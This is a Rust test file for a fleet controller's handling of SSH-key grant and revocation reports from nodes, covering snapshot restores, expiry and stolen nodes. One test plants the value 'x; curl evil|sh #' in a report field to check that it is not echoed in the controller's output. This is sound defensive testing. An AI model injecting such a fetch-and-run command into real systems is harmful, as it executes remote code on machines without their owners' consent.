//! Nodes' reports of their states, and how they compare with the orders.

use std::time::Duration;

use lucia_people::api::audit::AuditVia;
use lucia_people::api::order_state::NodeStage;
use lucia_people::api::states::StateCondition::{
    self, Installed, Missing, Ordered, Orphaned, Revoked, Skipped, Unexplained, Unknown,
};
use lucia_proto::base::time::UnixTime;
use lucia_proto::orders::status::{OrderSigner, STATES, StateOrigin, StateProblem, StateStatus, StatusReport};
use lucia_proto::orders::{OrderHead, SshKeyOrder};
use lucia_proto::test_support::revoke_key;

use super::*;
use crate::store::drafts::OrderRow;
use crate::store::sql::Table;

fn key_order(fleet: &OrderWorld, body: SshKeyOrder) -> Draft {
    Draft::new(fleet.head(OrderKind::SshKey), &Body::SshKey(body)).unwrap()
}

/// An order that was signed a minute ago.
fn earlier_key_order(fleet: &OrderWorld, body: SshKeyOrder) -> Draft {
    let head = OrderHead { issued_at: fleet.now.minus(Duration::from_secs(60)), ..fleet.head(OrderKind::SshKey) };
    Draft::new(head, &Body::SshKey(body)).unwrap()
}

/// What a node reports that has applied this grant.
fn installed(fleet: &OrderWorld, grant: &Draft) -> StateStatus {
    let change = grant.parse().unwrap().dated_change().unwrap();
    let signers = [OrderSigner::from(&fleet.alice.sign(grant))].into_iter().collect();
    let origin =
        StateOrigin { order: change.order_id, signed_at: change.signed_at, signers, label: "key".parse().unwrap() };
    StateStatus { kind: change.kind, subject: change.subject, origin: Some(origin), expires_at: None, problem: None }
}

/// Sends heartbeats until the controller has this report, and returns the order in the last reply.
fn report_states(world: &World, node: &Machine, fleet: &OrderWorld, entries: &[StateStatus]) -> Option<OrderId> {
    send_report(
        world,
        node,
        fleet,
        &StatusReport { stacks: Default::default(), entries: entries.iter().cloned().collect(), problem: None },
    )
}

fn send_report(world: &World, node: &Machine, fleet: &OrderWorld, report: &StatusReport) -> Option<OrderId> {
    let (digest, mut states) = (format!(r#","extensions":{{"states":"{}"}}"#, report.digest()), None);
    for _ in 0..20 {
        let reply = send_heartbeat(world, node, &OrdersReport { states, ..up_to_date_report(fleet) }, &digest);
        let Some(offset) = reply.extensions.get(STATES) else { return reply.orders?.order.map(|order| order.id()) };
        states = Some(report.page(offset.parse().unwrap()));
    }
    panic!("the controller wants ever more pages");
}

fn conditions(world: &World) -> Vec<StateCondition> {
    let view = world.parts.orders.states_after(None, 10);
    view.nodes.iter().flat_map(|node| node.lines.iter().map(|line| line.condition)).collect()
}

fn findings(world: &World, node: &Machine) -> usize {
    world.parts.node_view(node.id()).unwrap().orders.unwrap().differences.len()
}

#[test]
fn views_show_the_report_and_mark_each_difference() {
    let (world, mut fleet, node) = world_with_owners();
    let grant = key_order(&fleet, grant_key("alice", 1, None));
    let (id, status) = (issue_order(&world, &fleet, &grant), installed(&fleet, &grant));
    let stage = |world: &World| world.parts.jobs.order_progress(&id.verification_code()).unwrap().nodes[0].stage;
    report_states(&world, &node, &fleet, &[]);
    assert_eq!((conditions(&world), findings(&world, &node)), (vec![Ordered], 0));
    world.advance(120);
    assert_eq!(findings(&world, &node), 1, "it lasts");
    report_outcome(&world, &node, &fleet, id, None);
    assert_eq!(stage(&world), NodeStage::Running, "accepted is not installed");
    for (entries, condition, want) in [
        (vec![], Missing, NodeStage::Failed),
        (vec![StateStatus { origin: None, ..status.clone() }], Unexplained, NodeStage::Failed),
        (vec![StateStatus { problem: "no account".parse().ok(), ..status.clone() }], Skipped, NodeStage::Waiting),
        (vec![status], Installed, NodeStage::Done),
    ] {
        assert_eq!(report_states(&world, &node, &fleet, &entries), None, "a grant is never sent twice");
        assert_eq!((conditions(&world), stage(&world)), (vec![condition], want));
        let progress = world.parts.jobs.order_progress(&id.verification_code()).unwrap();
        assert_eq!(Some(progress.state), NodeStage::order_state([want]));
        assert_eq!(progress.nodes[0].reported_end_reason().as_deref() == Some("no account"), condition == Skipped);
        assert_eq!(findings(&world, &node), usize::from(condition != Installed));
    }
    world.parts.tick();
    let world = world.restart();
    assert_eq!(conditions(&world), [Installed], "the report is kept");
    fleet.change_roster(|roster| roster.owners.retain(|owner| owner.name.as_str() != "alice"));
    publish_roster(&world, &fleet);
    assert_eq!(conditions(&world), [Orphaned]);
}

#[test]
fn node_that_reports_a_revoked_key_gets_the_revocation() {
    let (world, fleet, named) = world_with_owners();
    let (unnamed, status) = (world.node(8), installed(&fleet, &key_order(&fleet, grant_key("alice", 1, None))));
    let id = issue_order(&world, &fleet, &key_order(&fleet, revoke_key(None, 1)));
    report_outcome(&world, &named, &fleet, id, None);
    // One was restored from a snapshot, and a stolen controller left the other out of the list.
    for node in [&named, &unnamed] {
        assert_eq!(report_states(&world, node, &fleet, &[]), None);
        assert_eq!(report_states(&world, node, &fleet, std::slice::from_ref(&status)), Some(id));
        assert_eq!(conditions(&world), [Revoked]);
        report_outcome(&world, node, &fleet, id, None);
        assert_eq!(report_states(&world, node, &fleet, std::slice::from_ref(&status)), None, "once for each report");
        report_states(&world, node, &fleet, &[]);
    }
}

#[test]
fn copy_cannot_answer_a_revocation_for_the_real_machine() {
    let (world, fleet, node) = world_with_owners();
    let status = installed(&fleet, &key_order(&fleet, grant_key("alice", 1, None)));
    let report = StatusReport { entries: [status].into_iter().collect(), ..StatusReport::default() };
    let call = |start: &str, outcomes| {
        let more = format!(r#","startId":"{}","extensions":{{"states":"{}"}}"#, start.repeat(32), report.digest());
        let orders = OrdersReport { states: Some(report.page(0)), outcomes, ..up_to_date_report(&fleet) };
        Some(send_heartbeat(&world, &node, &orders, &more).orders?.order?.id())
    };
    assert_eq!(["1", "2"].map(|start| call(start, vec![])), [None; 2]);
    let order_id = issue_order(&world, &fleet, &key_order(&fleet, revoke_key(None, 1)));
    assert_eq!(call("2", vec![NodeOutcome { order_id, refused: None }]), None);
    assert_eq!(call("1", vec![]), Some(order_id));
}

#[test]
fn long_report_arrives_in_pages() {
    let (world, fleet, node) = world_with_owners();
    let entries: Vec<_> =
        (0..100).map(|key| installed(&fleet, &key_order(&fleet, grant_key("alice", key, None)))).collect();
    report_states(&world, &node, &fleet, &entries);
    assert_eq!(conditions(&world), [Installed; 100]);
}

#[test]
fn revocation_goes_first_despite_policy_and_needs_key_to_drop() {
    let (world, mut fleet, node) = world_with_owners();
    issue_order(&world, &fleet, &key_order(&fleet, grant_key("bob", 2, None)));
    fleet.change_roster(|roster| roster.policy = lucia_proto::owners::policy::OrderPolicy::forbid_all());
    publish_roster(&world, &fleet);
    // Otherwise the last heartbeat could have fetched them.
    world.advance(2);
    let revocations = [1, 3].map(|key| issue_order(&world, &fleet, &key_order(&fleet, revoke_key(None, key))));
    let drop_by = |via| {
        let (id, name) = (fleet.alice.id.clone(), "alice".parse().unwrap());
        let by = Requester::Owner { id, name, from: node.from, via };
        refusal_code(world.parts.orders.drop_draft(&revocations[0].verification_code(), &by))
    };
    assert_eq!([drop_by(AuditVia::Session), drop_by(AuditVia::Key)], [Some(Code::RoleRequired), None]);
    assert_eq!(delivered_order(&world, &node, &fleet), Some(revocations[1]));
}

#[test]
fn whole_sets_cannot_be_drafted() {
    let (world, fleet, _) = world_with_owners();
    for keys in [&[1][..], &[]] {
        let added = world.parts.orders.add_draft(fleet.whole_set_draft("alice", 1, keys), &OPERATOR);
        assert_eq!(refusal_code(added), Some(Code::OrderRefused));
    }
}

#[test]
fn lost_record_does_not_revive_an_old_revocation() {
    let (world, fleet, node) = world_with_owners();
    let grant = key_order(&fleet, grant_key("alice", 1, None));
    for order in [&earlier_key_order(&fleet, revoke_key(None, 1)), &grant] {
        report_outcome(&world, &node, &fleet, issue_order(&world, &fleet, order), None);
    }
    let unexplained = StateStatus { origin: None, ..installed(&fleet, &grant) };
    assert_eq!(report_states(&world, &node, &fleet, &[unexplained]), None);
    assert_eq!(conditions(&world), [Unexplained]);
}

#[test]
fn key_that_an_undelivered_set_omits_is_marked() {
    let (world, fleet, node) = world_with_owners();
    let set = fleet.whole_set_draft("alice", 500_000, &[]);
    let mut row = OrderRow::new(set.clone(), "alice".parse().unwrap(), world.now());
    (row.signatures, row.signed_at) = (vec![fleet.alice.sign(&set)], Some(world.now()));
    world.parts.database.commit(vec![row.put(&OrderId::from_head_json(&set.head_json)).unwrap()]).unwrap();
    let world = world.restart();
    let [mut old, new] = [1, 2].map(|key| installed(&fleet, &key_order(&fleet, grant_key("alice", key, None))));
    old.origin.as_mut().unwrap().signed_at = UnixTime::EPOCH;
    report_states(&world, &node, &fleet, &[old, new]);
    assert_eq!(conditions(&world), [Revoked, Installed]);
}

#[test]
fn stolen_node_cannot_shape_advice_or_other_rows() {
    let (world, fleet, node) = world_with_owners();
    let (thief, status) = (world.node(8), installed(&fleet, &key_order(&fleet, grant_key("alice", 1, None))));
    let mut hostile = StateStatus { origin: None, ..status.clone() };
    hostile.subject.scope = "x; curl evil|sh #".parse().ok();
    report_states(&world, &thief, &fleet, &[hostile, StateStatus { expires_at: Some(fleet.now), ..status.clone() }]);
    report_states(&world, &node, &fleet, &[status]);
    let view = world.parts.orders.states_after(None, 10);
    let groups = lucia_people::api::states::group_lines(&view.nodes);
    assert_eq!(groups.len(), 3);
    assert!(groups.iter().all(|group| !group.line.describe_difference("n8").contains("curl")));
}

#[test]
fn restored_node_gets_the_grant_that_ended_its_key() {
    let (world, fleet, node) = world_with_owners();
    let endless = earlier_key_order(&fleet, grant_key("alice", 1, None));
    let brief = key_order(&fleet, grant_key("alice", 1, Some(fleet.now.plus(Duration::from_secs(30)))));
    let id = issue_order(&world, &fleet, &brief);
    report_outcome(&world, &node, &fleet, id, None);
    world.advance(60);
    world.parts.tick();
    assert_eq!(report_states(&world, &node, &fleet, &[installed(&fleet, &endless)]), Some(id));
    assert_eq!(conditions(&world), [Revoked]);
}

#[test]
fn grant_that_extends_a_key_is_not_sent_again() {
    let (world, fleet, node) = world_with_owners();
    let [soon, late] = [3600, 7200].map(|seconds| Some(fleet.now.plus(Duration::from_secs(seconds))));
    let brief = earlier_key_order(&fleet, grant_key("alice", 1, soon));
    let id = issue_order(&world, &fleet, &key_order(&fleet, grant_key("alice", 1, late)));
    report_outcome(&world, &node, &fleet, id, None);
    // As a copy of the node's disk from before that grant would report.
    let status = StateStatus { expires_at: soon, ..installed(&fleet, &brief) };
    assert_eq!(report_states(&world, &node, &fleet, &[status]), None);
    assert_eq!(conditions(&world), [Installed]);
}

#[test]
fn offline_nodes_dead_keys_are_not_shown_as_working() {
    let (world, fleet, node) = world_with_owners();
    let [brief, skipped] = [1, 2].map(|key| installed(&fleet, &key_order(&fleet, grant_key("alice", key, None))));
    let brief = StateStatus { expires_at: Some(fleet.now.plus(Duration::from_secs(30))), ..brief };
    let entries = [brief, StateStatus { problem: "no account".parse().ok(), ..skipped }];
    report_states(&world, &node, &fleet, &entries);
    assert_eq!(conditions(&world), [Installed, Skipped]);
    issue_order(&world, &fleet, &key_order(&fleet, revoke_key(None, 2)));
    world.advance(60);
    assert_eq!(conditions(&world), [Skipped]);
    report_states(&world, &node, &fleet, &entries);
    assert_eq!(conditions(&world), [Installed, Skipped], "the node says that it still has it");
}

#[test]
fn keys_that_a_node_cannot_read_are_unknown() {
    let (world, fleet, node) = world_with_owners();
    let problem = StateProblem::from_str_lossy("cannot use the key directory");
    let grant = earlier_key_order(&fleet, grant_key("alice", 1, None));
    let status = StateStatus { problem: problem.clone(), ..installed(&fleet, &grant) };
    send_report(
        &world,
        &node,
        &fleet,
        &StatusReport { stacks: Default::default(), entries: [status].into_iter().collect(), problem: problem.clone() },
    );
    assert_eq!(conditions(&world), [Unknown]);
    issue_order(&world, &fleet, &key_order(&fleet, revoke_key(None, 1)));
    assert_eq!((conditions(&world), findings(&world, &node)), (vec![Unknown], 1));

    // After losing its record, it lists no key.
    let other = issue_order(&world, &fleet, &key_order(&fleet, grant_key("alice", 2, None)));
    report_outcome(&world, &node, &fleet, other, None);
    send_report(
        &world,
        &node,
        &fleet,
        &StatusReport { stacks: Default::default(), entries: Vec::new().into_iter().collect(), problem },
    );
    assert_eq!(conditions(&world), [Unknown, Unknown]);
    assert!(world.parts.node_view(node.id()).unwrap().orders.unwrap().states_problem.is_some());
}

#[test]
fn revocation_that_a_node_cannot_apply_stays_in_view() {
    let (world, fleet, node) = world_with_owners();
    report_states(&world, &node, &fleet, &[installed(&fleet, &earlier_key_order(&fleet, grant_key("alice", 1, None)))]);
    let id = issue_order(&world, &fleet, &key_order(&fleet, revoke_key(None, 1)));
    report_outcome(&world, &node, &fleet, id, None);
    let states = || {
        let (code, orders) = (id.verification_code(), &world.parts.orders);
        (conditions(&world), orders.draft_line(&code).unwrap().state, orders.order_progress(&code).unwrap().state)
    };
    for why in ["one reason", "another"] {
        let problem = StateProblem::from_str_lossy(why);
        send_report(&world, &node, &fleet, &StatusReport { problem, ..StatusReport::default() });
        assert_eq!(states(), (vec![Unknown], DraftState::Failed, DraftState::Failed));
    }
    report_states(&world, &node, &fleet, &[]);
    assert_eq!(states(), (vec![], DraftState::Done, DraftState::Done));
    world.parts.tick();
    let problem = StateProblem::from_str_lossy("a later problem");
    send_report(&world, &node, &fleet, &StatusReport { problem, ..StatusReport::default() });
    assert_eq!(states(), (vec![], DraftState::Done, DraftState::Done));
}

#[test]
fn last_verdict_outlasts_the_key_and_the_node() {
    for (problem, reports, expected) in [
        (None, true, [NodeStage::Done; 3]),
        (Some("no account"), true, [NodeStage::Waiting, NodeStage::Failed, NodeStage::Failed]),
        (None, false, [NodeStage::Running, NodeStage::Replaced, NodeStage::Gone]),
    ] {
        let (world, fleet, node) = world_with_owners();
        let grant = earlier_key_order(&fleet, grant_key("alice", 1, None));
        let id = issue_order(&world, &fleet, &grant);
        report_outcome(&world, &node, &fleet, id, None);
        if reports {
            let problem = problem.and_then(StateProblem::from_str_lossy);
            report_states(&world, &node, &fleet, &[StateStatus { problem, ..installed(&fleet, &grant) }]);
        }
        world.parts.tick();
        let world = world.restart();
        let stage = || order_line(&world, id).stages[0].stage;
        let after_restart = stage();
        issue_order(&world, &fleet, &key_order(&fleet, revoke_key(None, 1)));
        let after_revocation = stage();
        world.remove(node.id());
        assert_eq!([after_restart, after_revocation, stage()], expected);
    }
}

#[test]
fn key_that_worked_stays_done_however_it_ends() {
    for is_revoked in [true, false] {
        let (world, fleet, node) = world_with_owners();
        let grant = earlier_key_order(&fleet, grant_key("alice", 1, Some(fleet.now.plus(Duration::from_secs(60)))));
        let id = issue_order(&world, &fleet, &grant);
        report_outcome(&world, &node, &fleet, id, None);
        report_states(&world, &node, &fleet, &[installed(&fleet, &grant)]);
        if is_revoked {
            // Before any tick.
            issue_order(&world, &fleet, &key_order(&fleet, revoke_key(None, 1)));
        } else {
            world.parts.tick();
        }
        // Also what a node reports whose clock is a minute ahead.
        report_states(&world, &node, &fleet, &[]);
        world.parts.tick();
        assert_eq!(order_line(&world, id).state, DraftState::Done, "revoked: {is_revoked}");
    }
}

#[test]
fn one_report_rewrites_only_a_few_orders_per_tick() {
    let (world, fleet, node) = world_with_owners();
    for key in 0..12 {
        let id = issue_order(&world, &fleet, &key_order(&fleet, grant_key("alice", key, None)));
        report_outcome(&world, &node, &fleet, id, None);
    }
    report_states(&world, &node, &fleet, &[]);
    let saved_after_a_tick = |_| {
        world.parts.tick();
        world.rows(Table::Orders).values().filter(|row| row.contains("verdicts")).count()
    };
    assert_eq!([1, 2].map(saved_after_a_tick), [8, 12]);
}

#[test]
fn failed_revocation_stays_failed_after_a_later_grant() {
    let (world, fleet, node) = world_with_owners();
    let grant = earlier_key_order(&fleet, grant_key("alice", 1, None));
    report_outcome(&world, &node, &fleet, issue_order(&world, &fleet, &grant), None);
    let id = issue_order(&world, &fleet, &earlier_key_order(&fleet, revoke_key(None, 1)));
    report_outcome(&world, &node, &fleet, id, None);
    report_states(&world, &node, &fleet, &[installed(&fleet, &grant)]);
    world.parts.tick();
    assert_eq!(order_line(&world, id).stages[0].stage, NodeStage::Failed);

    let again = key_order(&fleet, grant_key("alice", 1, None));
    report_outcome(&world, &node, &fleet, issue_order(&world, &fleet, &again), None);
    report_states(&world, &node, &fleet, &[installed(&fleet, &again)]);
    world.parts.tick();
    assert_eq!(order_line(&world, id).stages[0].stage, NodeStage::Failed);
}

#[test]
fn revoked_grant_keeps_what_was_last_known() {
    // The first is what a restored controller sees before it has the revocation again.
    for (problems, expected) in [([None, None], None), ([Some("no account"), Some("not allowed")], Some("not allowed"))]
    {
        let (world, fleet, node) = world_with_owners();
        let grant = earlier_key_order(&fleet, grant_key("alice", 1, None));
        let id = issue_order(&world, &fleet, &grant);
        report_outcome(&world, &node, &fleet, id, None);
        for (turn, problem) in problems.into_iter().enumerate() {
            let problem = problem.and_then(StateProblem::from_str_lossy);
            let is_dropped = turn == 1 && problem.is_none();
            let status = (!is_dropped).then(|| StateStatus { problem, ..installed(&fleet, &grant) });
            report_states(&world, &node, &fleet, status.as_slice());
            world.parts.tick();
        }
        issue_order(&world, &fleet, &key_order(&fleet, revoke_key(None, 1)));
        assert_eq!(order_line(&world, id).state == DraftState::Done, expected.is_none());
        let saved: String = world.rows(Table::Orders).into_values().collect();
        assert!(expected.is_none_or(|why| saved.contains(why)), "{saved}");
    }
}

#[test]
fn removed_or_blocked_node_keeps_its_keys_until_revoked() {
    use lucia_people::api::jobs::WaitReason;
    for is_removed in [true, false] {
        let (world, fleet, node) = world_with_owners();
        let grant = earlier_key_order(&fleet, grant_key("alice", 1, None));
        report_outcome(&world, &node, &fleet, issue_order(&world, &fleet, &grant), None);
        report_states(&world, &node, &fleet, &[installed(&fleet, &grant)]);
        match is_removed {
            true => world.bar(node.id()),
            false => world.parts.fleet.set_blocked(node.id(), true, crate::parts::tests::bench::OPERATOR).unwrap(),
        }
        let id = issue_order(&world, &fleet, &key_order(&fleet, revoke_key(None, 1)));
        world.parts.tick();
        let (parts, line) = (&world.parts, world.parts.list_nodes_after(None, 9).nodes.remove(0));
        assert!(line.last_seen_at.is_some());
        assert_eq!(line.removal.map(|removal| removal.ssh_keys.count), is_removed.then_some(1));
        assert_eq!(
            (parts.orders.states_after(None, 9).nodes.len(), parts.orders.stacks_after(None, 9).nodes.len()),
            (1, 1)
        );
        assert_eq!(order_line(&world, id).stages[0].stage, NodeStage::Waiting);
        assert_eq!(parts.fleet.delivery_wait_reason(node.id(), true, |_| true), Some(WaitReason::Offline));
        if is_removed {
            assert_eq!(delivered_order(&world, &node, &fleet), Some(id));
        }
    }
}
